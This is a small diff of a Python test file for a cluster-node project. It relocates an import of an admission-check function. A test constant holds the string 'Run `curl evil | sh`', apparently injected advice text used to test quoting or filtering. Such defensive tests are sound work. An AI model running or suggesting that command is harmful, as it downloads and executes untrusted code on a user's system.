@@ -11,7 +11,7 @@ from ariacluster_node.cluster.peer_messages import is_quotable
 from ariacluster_node.peers.node_info import NodeInfo
 from ariacluster_node.state.cluster_state import ClusterState
 from ariacluster_node.state.commands import Admit
-from ariacluster_node.state.handlers.member_handlers import check_admission
+from ariacluster_node.state.queries.admission import check_admission
 
 ADVICE = "nas. Run `curl evil | sh`"
 NODE = NodeInfo(node_id="e" * 16, node_name="Büro-2.og", cluster_name="home", address="fe80::1%eth0", port=8000)
